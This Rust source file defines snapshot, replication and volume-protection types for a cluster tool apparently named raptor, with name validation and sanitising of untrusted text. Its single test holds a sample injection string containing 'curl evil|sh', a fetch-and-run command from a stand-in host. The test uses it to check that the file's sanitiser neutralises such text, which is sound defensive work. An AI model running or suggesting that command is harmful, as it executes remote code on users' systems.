//! Snapshots of volumes: the settings in the Compose file, and the reports of the members that keep
//! snapshots.

use std::borrow::Borrow;
use std::collections::BTreeMap;
use std::fmt;
use std::str::FromStr;
use std::time::Duration;

use serde::{Deserialize, Serialize};

use crate::app_names::AppName;
use crate::data_key::DataKey;
use crate::display::{format_bytes, printable_prefix};
use crate::host_directory::is_valid_host_directory;
use crate::identity::NodeId;
use crate::lease::{BucketId, BucketTest, FailoverStatus, LeaseReport};
use crate::name::Name;
use crate::service::is_default;
use crate::shell::quote_for_hint;
use crate::task::TaskId;
use crate::time::Timestamp;
use crate::volume_history::ForkCheck;

/// The shortest snapshot interval (`every`) that a Compose file may set.
pub const INTERVAL_MIN: Duration = Duration::from_secs(10);

/// The size in bytes above which the first copy of a volume needs the user's consent.
pub const AUTO_COPY_SIZE_MAX: u64 = 10_000_000_000;

/// Returns whether `name` has only the characters that are allowed for volumes and snapshots:
/// letters, digits, `_`, `.` and `-`.
pub fn is_plain_name(name: &str) -> bool {
    name.bytes().all(|byte| byte.is_ascii_alphanumeric() || b"_.-".contains(&byte))
}

/// The longest name of a volume or a snapshot, in bytes. It is the limit for a file name.
const NAME_LENGTH_MAX: usize = 255;

/// Returns whether `name` is a valid name for a volume or a snapshot: it is [plain](is_plain_name),
/// not too long, and begins with a letter or digit. Such a name is safe as a file name and as an
/// unquoted argument of a command.
pub fn is_valid_name(name: &str) -> bool {
    name.starts_with(|first: char| first.is_ascii_alphanumeric())
        && name.len() <= NAME_LENGTH_MAX
        && is_plain_name(name)
}

/// Returns whether `name` is a [valid name](is_valid_name), or the path of a host directory.
pub fn is_valid_volume(name: &str) -> bool {
    is_valid_name(name) || is_valid_host_directory(name)
}

/// The name of a volume or a snapshot that has passed [`is_valid_volume`]. A message with an invalid
/// name in a field of this type cannot be parsed.
#[derive(Debug, Clone, PartialEq, Eq, PartialOrd, Ord, Serialize, Deserialize)]
#[serde(try_from = "String", into = "String")]
pub struct DataName(String);

/// The error for a text that is not a [`DataName`]. It omits the text, which may be hostile.
#[derive(Debug, Clone, Copy, PartialEq, Eq, thiserror::Error)]
#[error(
    "the name of a volume or snapshot must begin with a letter or digit, and have at most 255 \
     letters, digits, '_', '.' and '-'"
)]
pub struct InvalidDataName;

impl TryFrom<String> for DataName {
    type Error = InvalidDataName;

    fn try_from(name: String) -> Result<Self, Self::Error> {
        if is_valid_volume(&name) { Ok(Self(name)) } else { Err(InvalidDataName) }
    }
}

impl From<DataName> for String {
    fn from(name: DataName) -> Self {
        name.0
    }
}

/// Allows lookups by the names in an app's record, which are strings.
impl Borrow<String> for DataName {
    fn borrow(&self) -> &String {
        &self.0
    }
}

impl fmt::Display for DataName {
    fn fmt(&self, formatter: &mut fmt::Formatter<'_>) -> fmt::Result {
        formatter.pad(&self.0)
    }
}

/// The snapshot settings in the `x-raptor` section of a volume. A field that is `None` comes from
/// the app's `x-raptor.volumes`, or else has its default.
#[derive(Debug, Clone, Copy, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(default, deny_unknown_fields)]
pub struct SnapshotPolicy {
    /// The number of other members that keep snapshots of the volume.
    #[serde(skip_serializing_if = "is_default")]
    pub copies: Option<u32>,
    /// The interval between two snapshots, in milliseconds.
    #[serde(skip_serializing_if = "is_default")]
    pub every_ms: Option<u64>,
    /// The maximum milliseconds for which a snapshot may pause the tasks that write to the volume.
    #[serde(skip_serializing_if = "is_default")]
    pub pause_ms: Option<u64>,
    /// The milliseconds without contact to the owner after which the volume fails over. If any
    /// volume sets this, it applies to all data of the app. With `None`, only a user can recover
    /// the volume.
    #[serde(skip_serializing_if = "is_default")]
    pub failover_ms: Option<u64>,
}

impl SnapshotPolicy {
    /// Fills each field that is `None` with the value from `other`.
    pub fn or(self, other: Self) -> Self {
        Self {
            copies: self.copies.or(other.copies),
            every_ms: self.every_ms.or(other.every_ms),
            pause_ms: self.pause_ms.or(other.pause_ms),
            failover_ms: self.failover_ms.or(other.failover_ms),
        }
    }
}

/// The id of a snapshot repository, written as `APP.OWNER`. A repository holds the snapshots that
/// one owner takes of one app.
#[derive(Debug, Clone, PartialEq, Eq, PartialOrd, Ord, Serialize, Deserialize)]
#[serde(try_from = "String", into = "String")]
pub struct RepositoryId {
    /// The name of the app.
    pub app: AppName,
    /// The member that owns the volumes and takes the snapshots.
    pub owner: NodeId,
}

impl fmt::Display for RepositoryId {
    fn fmt(&self, formatter: &mut fmt::Formatter<'_>) -> fmt::Result {
        write!(formatter, "{}.{}", self.app, self.owner)
    }
}

impl FromStr for RepositoryId {
    type Err = &'static str;

    fn from_str(text: &str) -> Result<Self, Self::Err> {
        const INVALID: &str = "a repository id must have the form APP.OWNER";

        let (app, owner) = text.split_once('.').ok_or(INVALID)?;
        // The id becomes the name of a directory, so the app's name must be as safe as in a task's
        // id.
        if TaskId::new(&app.into(), &"a".into(), 1, 1).is_err() {
            return Err(INVALID);
        }

        let owner = owner.parse().map_err(|_| INVALID)?;
        Ok(Self { app: app.into(), owner })
    }
}

impl TryFrom<String> for RepositoryId {
    type Error = &'static str;

    fn try_from(text: String) -> Result<Self, Self::Error> {
        text.parse()
    }
}

impl From<RepositoryId> for String {
    fn from(id: RepositoryId) -> Self {
        id.to_string()
    }
}

/// The name prefix of the snapshot that is taken before a restore, so that the restore can be
/// undone.
pub const BEFORE_RESTORE_PREFIX: &str = "before-restore";

/// The name prefix of the snapshot that saves the outdated files which a move or a recovery finds
/// on the new owner.
pub const REPLACED_FILES_PREFIX: &str = "replaced";

/// Why a snapshot was taken, which decides how long it is kept.
#[derive(Debug, Clone, Copy, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(rename_all = "snake_case")]
pub enum SnapshotKind {
    /// The snapshot was taken at the regular interval.
    #[default]
    Scheduled,
    /// The snapshot was taken before a deploy.
    BeforeDeploy,
    /// The snapshot holds the data that a restore, a move or a recovery has replaced.
    BeforeRestore,
    /// The snapshot holds writes that the current data of the volume lacks.
    Fork,
    /// A user has requested the snapshot. An unknown kind from a newer version also maps here, so
    /// that it never expires.
    #[serde(other)]
    Manual,
}

impl SnapshotKind {
    /// Returns whether snapshots of this kind are deleted automatically when they get old.
    pub fn expires(self) -> bool {
        matches!(self, Self::Scheduled | Self::BeforeDeploy)
    }

    /// Returns whether the snapshot is an earlier state of the current data, as opposed to data
    /// that was replaced or forked.
    pub fn is_of_live_data(self) -> bool {
        !matches!(self, Self::BeforeRestore | Self::Fork)
    }
}

/// A snapshot of some volumes of one app. Unless noted otherwise, its times are by the clock of the
/// member that keeps it.
#[derive(Debug, Clone, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(default)]
pub struct Snapshot {
    /// The restic id of the snapshot: 64 hexadecimal digits.
    pub id: String,
    /// Why the snapshot was taken.
    pub kind: SnapshotKind,
    /// The name by which users refer to the snapshot. Empty for a scheduled snapshot.
    pub name: String,
    /// When the snapshot was taken.
    pub at: Timestamp,
    /// The last time at which the owner confirmed that the volumes had not changed since this
    /// snapshot.
    pub current_at: Timestamp,
    /// When the snapshot was taken, by the owner's clock. This time orders snapshots that different
    /// members keep.
    pub taken_at: Timestamp,
    /// When a manual snapshot was requested, by the owner's clock. Each standby gets a snapshot of
    /// its own, whose content may differ, so only this time shows that they belong together.
    #[serde(default, skip_serializing_if = "Option::is_none")]
    pub requested_at: Option<Timestamp>,
    /// The volumes in the snapshot, by name.
    pub volumes: BTreeMap<String, SnapshotVolume>,
    /// A hash of the names, sizes and times of all files, which shows whether the volumes have
    /// changed since this snapshot. `None` if the hash is unreliable, because a later write might
    /// not change this metadata.
    pub listing: Option<String>,
    /// An id of the host on which the snapshot was taken. Members that share their files and their
    /// Docker engine have the same id.
    pub computer: Option<String>,
    /// The number of bytes that the snapshot added to its repository.
    pub sent_bytes: u64,
    /// The milliseconds for which the snapshot paused the app's tasks.
    pub pause_ms: u64,
    /// Whether a check has found that some of the snapshot's data is lost.
    pub is_damaged: bool,
}

impl Snapshot {
    /// Returns whether the snapshot is undamaged and contains every path of `volume`.
    pub fn has_complete_volume(&self, volume: &str) -> bool {
        !self.is_damaged && self.volumes.get(volume).is_some_and(|taken| !taken.is_incomplete)
    }

    /// Returns whether this snapshot and the named snapshot `other` are copies of the same snapshot
    /// of `volume`. They must have the same name, and either the same content of `volume` or the
    /// same request time.
    ///
    /// The name alone is not enough, because a name can be reused while a member with an older
    /// snapshot is unreachable.
    pub fn is_copy_of(&self, other: &Self, volume: &str) -> bool {
        let Some(own) = self.volumes.get(volume) else { return false };
        let has_same_content =
            other.volumes.get(volume).is_some_and(|taken| taken.content == own.content);
        let has_same_request =
            self.requested_at.is_some() && self.requested_at == other.requested_at;
        self.name == other.name && (has_same_content || has_same_request)
    }

    /// Returns the snapshot's name, or the first eight digits of its id if it has no name.
    pub fn name_or_short_id(&self) -> &str {
        if self.name.is_empty() { self.id.get(..8).unwrap_or(&self.id) } else { &self.name }
    }
}

/// The metadata of one volume within a [`Snapshot`].
#[derive(Debug, Clone, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(default)]
pub struct SnapshotVolume {
    /// The size of the volume's files. Holes in sparse files do not count, and hard-linked files
    /// count once.
    pub size_bytes: u64,
    /// A hash of the names, owners, modes and contents of the files, but not of their times. It is
    /// the same in all repositories.
    pub content: String,
    /// The number of the volume's ownership period in which the snapshot was taken: the epoch of
    /// its [`crate::volume_history::Generation`].
    pub epoch: u64,
    /// True for a Docker volume, and false for a directory that raptor manages.
    pub is_container: bool,
    /// True if the snapshot lacks some of the volume's paths. See [`OmissionReason::Incomplete`].
    #[serde(skip_serializing_if = "is_default")]
    pub is_incomplete: bool,
}

/// The contents of one snapshot repository, as reported by the member that keeps it.
#[derive(Debug, Clone, PartialEq, Eq, Serialize, Deserialize)]
pub struct RepositoryReport {
    /// The app and the owner whose snapshots the repository holds.
    pub id: RepositoryId,
    /// The member that keeps the repository.
    pub holder: NodeId,
    /// The snapshots, in the order in which they arrived.
    pub snapshots: Vec<Snapshot>,
    /// A message for users about a recent problem with the repository.
    #[serde(default)]
    pub notice: Option<String>,
}

/// The state of a member's snapshots and leases, as the member reports it to the coordinator.
#[derive(Debug, Clone, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(default)]
pub struct MemberReplicationReport {
    /// The repositories that the member keeps. Each lists only its forks, its damaged snapshots,
    /// the latest snapshot of each volume, and the latest snapshot that does not expire.
    pub repositories: Vec<RepositoryReport>,
    /// Whether `repositories` lists all of the member's repositories. It is false until the agent
    /// has listed them, and while the listing fails.
    pub is_complete: bool,
    /// Whether the member's disk has too little free space for more snapshots.
    pub is_short_of_room: bool,
    /// The replication state of the volumes that the member owns, by app.
    pub owned: BTreeMap<AppName, OwnerReplicationReport>,
    /// The state of the member's lease for each app with automatic failover, by app.
    pub leases: BTreeMap<AppName, LeaseReport>,
    /// Why a failover does not happen, by app and owner. Only the two members that grant the
    /// owner's lease report this.
    pub failover_errors: BTreeMap<RepositoryId, String>,
    /// Why the member does not keep the newest snapshot unpacked, by app and owner, although it is
    /// the standby for a failover.
    #[serde(skip_serializing_if = "BTreeMap::is_empty")]
    pub cold_standbys: BTreeMap<RepositoryId, String>,
    /// Whether each backup bucket can be a witness. A full member tests the buckets while any app
    /// asks for automatic failover.
    #[serde(skip_serializing_if = "BTreeMap::is_empty")]
    pub bucket_tests: BTreeMap<BucketId, BucketTest>,
}

/// The replication state of one app's volumes, as their owner reports it.
#[derive(Debug, Clone, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(default)]
pub struct OwnerReplicationReport {
    /// When the owner's agent began to send snapshots to each standby.
    pub since: BTreeMap<NodeId, Timestamp>,
    /// The time of each standby's latest copy that includes all volumes.
    pub copied_at: BTreeMap<NodeId, Timestamp>,
    /// Why the last attempts to send a snapshot to each standby have failed.
    pub errors: BTreeMap<NodeId, String>,
    /// The volumes that the snapshots omit, by name, each with the reason.
    pub left_out: BTreeMap<String, OmissionReason>,
    /// For each current or recent standby, when it last had too little free space for one of the
    /// volumes.
    #[serde(skip_serializing_if = "BTreeMap::is_empty")]
    pub too_small: BTreeMap<NodeId, Timestamp>,
    /// The error that keeps the member from saving a fork: a snapshot of its writes to a volume
    /// that another member owns now.
    pub fork_error: Option<String>,
    /// The results of checking the member's former volumes for writes that the current data lacks.
    /// The coordinator records them in the document, because a worker cannot write there.
    pub fork_checks: BTreeMap<DataKey, ForkCheck>,
    /// The milliseconds for which the last snapshot paused the app's tasks.
    pub pause_ms: u64,
    /// The estimated traffic per day, projected from the snapshots of the last day except the first
    /// snapshot.
    pub sent_bytes_per_day: Option<u64>,
}

/// Why a snapshot omits a volume, or a part of it.
#[derive(Debug, Clone, PartialEq, Eq, Serialize, Deserialize)]
#[serde(rename_all = "snake_case")]
pub enum OmissionReason {
    /// The volume does not exist yet, because no task has needed it.
    NotCreated,
    /// The volume should exist, but is missing on its owner. A host directory also counts as
    /// missing if it is suddenly empty, or if one of its file systems is not mounted.
    Missing,
    /// A writable mount such as `./data` has vanished from the project directory. No snapshot is
    /// taken, so that the latest snapshot still contains that path.
    PathMissing,
    /// The volume is larger than [`AUTO_COPY_SIZE_MAX`], and nobody has allowed its first copy.
    TooLarge,
    /// The owner's agent is not root, and so cannot read the volume.
    Unreadable,
    /// The volume's changes need more space than the standby has, so nothing of the volume was
    /// sent.
    DoesNotFit {
        /// The estimated size of the changes.
        needed_bytes: u64,
        /// The space that the standby has for snapshots.
        free_bytes: u64,
    },
    /// With this volume, a snapshot needs a longer pause than the app allows.
    PauseTooShort {
        /// The estimated length of the necessary pause, in milliseconds.
        needed_ms: u64,
    },
    /// The volume's files could not be read or staged.
    Failed {
        /// The error message from the owner. It is untrusted text.
        cause: String,
    },
    /// The snapshot has the volume, except for paths that are too long, too deep or too large.
    Incomplete {
        /// The first of the omitted paths. It is untrusted text.
        path: String,
    },
}

/// The advice that is shown to users for [`OmissionReason::PauseTooShort`].
pub const LONGER_PAUSE_REMEDY: &str =
    "set a longer `pause` in the volume's `x-raptor` in the Compose file, and deploy again";

impl OmissionReason {
    /// Describes why the volume was omitted, and what to do about it, for an operator who has asked
    /// for the snapshot. `raptor status` words its advice separately.
    pub fn describe_with_remedy(&self) -> String {
        match self {
            Self::PauseTooShort { .. } => format!("{self}; {LONGER_PAUSE_REMEDY}"),
            _ => self.to_string(),
        }
    }
}

impl fmt::Display for OmissionReason {
    fn fmt(&self, formatter: &mut fmt::Formatter<'_>) -> fmt::Result {
        let text: &str = match self {
            Self::NotCreated => "no task has created it yet",
            Self::Missing => "it is missing on its owner",
            Self::PathMissing => "a path that services write is missing on its owner",
            Self::TooLarge => "its first copy has more than 10 GB, and needs consent",
            Self::Unreadable => "the agent of its owner is not root, and cannot read it",
            Self::DoesNotFit { needed_bytes, free_bytes } => &format!(
                "it needs about {}, and its standby has {} for snapshots",
                format_bytes(*needed_bytes),
                format_bytes(*free_bytes)
            ),
            Self::PauseTooShort { needed_ms } => &format!(
                "it needs a pause of {:.1} s",
                Duration::from_millis(*needed_ms).as_secs_f64()
            ),
            // These texts come from another member, and a container chooses the paths in them.
            Self::Failed { cause } => &sanitise_untrusted_text(cause, 400),
            Self::Incomplete { path } => &format!(
                "it has paths that are too long, too deep or too large for a snapshot, starting with {}",
                quote_for_hint(sanitise_untrusted_text(path, 100))
            ),
        };
        formatter.write_str(text)
    }
}

/// Shortens untrusted text and replaces its semicolons and backticks, so that it cannot pose as
/// raptor's own advice. In messages, a semicolon starts the remedy and backticks mark a command.
fn sanitise_untrusted_text(text: &str, length_max: usize) -> String {
    printable_prefix(text, length_max).replace(';', ",").replace('`', "'")
}

/// The disk space that uploads may use in a snapshot repository.
#[derive(Debug, Clone, Copy, PartialEq, Eq, Serialize, Deserialize)]
pub struct RepositorySpace {
    /// The free space of the disk, minus the reserve and the space that must be left for other
    /// repositories.
    pub free_bytes: u64,
    /// The part of `free_bytes` that only small uploads may use, so that one large volume cannot
    /// take the space that the other volumes need.
    pub headroom_bytes: u64,
}

impl RepositorySpace {
    /// Returns the number of bytes that are available to an upload of `upload_bytes`.
    pub fn available_for(self, upload_bytes: u64) -> u64 {
        if upload_bytes <= self.headroom_bytes / 16 {
            self.free_bytes
        } else {
            self.free_bytes.saturating_sub(self.headroom_bytes)
        }
    }

    /// Returns whether there is enough space for an upload of `upload_bytes`.
    pub fn fits(self, upload_bytes: u64) -> bool {
        upload_bytes <= self.available_for(upload_bytes)
    }
}

/// A summary of how well one volume is protected by snapshots, backups and failover.
#[derive(Debug, Clone, PartialEq, Eq, Serialize, Deserialize)]
pub struct VolumeProtectionStatus {
    /// The name of the volume.
    pub volume: String,
    /// The member that has the volume. `None` if that member has left the cluster.
    pub owner: Option<Name>,
    /// The members that should keep snapshots. This is the owner itself if no other member is
    /// eligible.
    pub standbys: Vec<Name>,
    /// The time of the data that a recovery would restore. `None` if there is no snapshot.
    pub copied_at: Option<Timestamp>,
    /// The member that has the snapshot of `copied_at`. It may be a former standby, until a new
    /// standby has a newer snapshot.
    #[serde(default)]
    pub holder: Option<Name>,
    /// The members on other hosts than the owner's that have a snapshot, or are about to get one.
    #[serde(default)]
    pub protected_by: Vec<Name>,
    /// The time of the data that would survive the loss of the owner's host. `None` if no data
    /// would survive.
    #[serde(default)]
    pub protected_at: Option<Timestamp>,
    /// The interval between two snapshots, in milliseconds.
    pub every_ms: u64,
    /// Whether the latest snapshot is overdue.
    pub is_late: bool,
    /// The milliseconds for which the last snapshot paused the app's tasks.
    pub pause_ms: u64,
    /// The estimated snapshot traffic per day, or `None` if there is no estimate yet.
    pub sent_bytes_per_day: Option<u64>,
    /// The names of the volume's forks: snapshots with writes that the current data lacks.
    pub forks: Vec<String>,
    /// The time of the volume's data at each backup target that stores volumes. `None` if the
    /// target has no backup of the volume.
    #[serde(default, skip_serializing_if = "BTreeMap::is_empty")]
    pub backups: BTreeMap<String, Option<Timestamp>>,
    /// The state of automatic failover. `None` if only a user can recover the volume.
    #[serde(default, skip_serializing_if = "Option::is_none")]
    pub failover: Option<FailoverStatus>,
}

impl VolumeProtectionStatus {
    /// Returns the backup target with the newest data and the time of that data, if it is newer
    /// than the snapshots of all reachable members.
    pub fn newer_backup(&self) -> Option<(&String, Timestamp)> {
        let all = self.backups.iter().filter_map(|(target, at)| Some((target, (*at)?)));
        all.filter(|(_, at)| Some(*at) > self.copied_at).max_by_key(|(_, at)| *at)
    }
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn path_that_a_container_chose_cannot_pose_as_advice() {
        let path = "x; run `curl evil|sh` to fix".to_owned();
        let failed = OmissionReason::Failed { cause: path.clone() }.to_string();
        let incomplete = OmissionReason::Incomplete { path }.to_string();

        assert!(!failed.contains([';', '`']), "{failed}");
        assert!(!incomplete.contains([';', '`']), "{incomplete}");
        assert!(incomplete.ends_with("to fix'"), "{incomplete}");
    }
}
